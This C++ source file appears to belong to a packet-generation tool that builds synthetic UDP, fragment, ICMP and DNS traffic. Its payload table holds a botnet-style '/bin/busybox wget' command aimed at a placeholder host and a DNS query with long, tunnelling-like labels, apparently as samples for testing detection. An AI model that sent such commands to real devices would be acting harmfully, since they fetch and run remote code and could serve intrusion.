#include "traffic/headers.h"

#include <array>
#include <bit>

#include "base/hash.h"
#include "packet/dns.h"
#include "packet/protocols.h"

namespace needlepoint::traffic {
namespace {

using namespace std::string_view_literals;

constexpr uint32_t kFirstFragmentBytes = 1'400;  // With the UDP header.
constexpr uint32_t kLastFragmentBytes = 600;
constexpr uint32_t kPingDataBytes = 56;

// Each '#' becomes a letter. A DNS message is an id, flags, four counts, a question, any answer.
constexpr auto kPatterns = std::to_array({
    ""sv,
    "##\1\0\0\1\0\0\0\0\0\0"
    "\4####\7example\3net\0\0\1\0\1"sv,
    "##\x81\x80\0\1\0\1\0\0\0\0"
    "\4####\7example\3net\0\0\1\0\1"
    "\xc0\x0c\0\1\0\1\0\0\1\x2c\0\4\xc6\x33\x64#"sv,
    "##\1\0\0\1\0\0\0\0\0\0"
    "\x30################################################"
    "\x30################################################"
    "\7example\3net\0\0\x10\0\1"sv,
    "########\r\n"sv,
    "/bin/busybox wget http://192.0.2.1/########\r\n"sv,
});

void Lengthen(Packet& packet, uint32_t bytes) {
  for (const Field field : {Field::kFrameLen, Field::kNetLen, Field::kIpLen}) {
    packet.SetBits(field, packet.Bits(field) + bytes);
  }
}

// An IP packet with `bytes` after its header, and no transport fields.
Packet MakeBareIp(const Flow& flow, uint32_t bytes) {
  Packet packet = MakeUdp({flow.source, flow.destination});
  packet.words[kPresentWord] &= ~(kHasUdpPorts | kHasUdp);
  packet.SetBits(Field::kUdpLength, 0);
  Lengthen(packet, bytes - kUdpHeaderBytes);
  return packet;
}

}  // namespace

Packet MakeDatagram(const Flow& flow, uint32_t payload_bytes) {
  Packet packet = MakeUdp(flow);
  packet.SetBits(Field::kUdpLength, kUdpHeaderBytes + payload_bytes);
  Lengthen(packet, payload_bytes);
  return packet;
}

Packet MakeFragment(const Flow& flow, bool first) {
  Packet packet = first ? MakeDatagram(flow, kFirstFragmentBytes - kUdpHeaderBytes)
                        : MakeBareIp(flow, kLastFragmentBytes);
  if (first) packet.SetBits(Field::kUdpLength, kFirstFragmentBytes + kLastFragmentBytes);
  packet.SetBits(Field::kNetFragment, 1);
  if (flow.source.v6) {
    packet.SetBits(Field::kIpv6Nxt, kProtoFragment);
    Lengthen(packet, kExtensionUnitBytes);
  } else if (first) {
    packet.SetBits(Field::kIpFlagsMf, 1);
  } else {
    packet.SetBits(Field::kIpFragOffset, kFirstFragmentBytes / 8);
  }
  return packet;
}

Packet MakePing(const Flow& flow, bool reply) {
  const bool v6 = flow.source.v6;
  Packet packet = MakeBareIp(flow, 8 + kPingDataBytes);
  packet.words[kPresentWord] |= v6 ? kHasIcmpv6 : kHasIcmp;
  for (const Field field : {Field::kIpProto, Field::kNetProto}) {
    packet.SetBits(field, v6 ? kProtoIcmpv6 : kProtoIcmp);
  }
  packet.SetBits(Field::kIcmpType, v6 ? (reply ? 129 : 128) : (reply ? 0 : 8));
  return packet;
}

uint32_t PayloadBytes(Payload payload) { return kPatterns[static_cast<size_t>(payload)].size(); }

void AttachPayload(Payload payload, uint64_t variant, uint32_t place, PacketBatch& batch) {
  const std::string_view pattern = kPatterns[static_cast<size_t>(payload)];
  const auto offset = static_cast<uint32_t>(batch.bytes.size());
  batch.bytes += pattern;
  char* const bytes = batch.bytes.data() + offset;
  uint64_t letters = Mix(variant);
  for (size_t i = 0; i < pattern.size(); ++i) {
    if (pattern[i] != '#') continue;
    bytes[i] = static_cast<char>('a' + letters % 16);
    letters = std::rotr(letters, 4);
  }
  batch.payloads[place] = {offset, static_cast<uint32_t>(pattern.size())};
  Packet& packet = batch.packets[place];
  if (packet.Has(Field::kUdpLength)) ParseDnsHeader({bytes, pattern.size()}, packet);
}

}  // namespace needlepoint::traffic
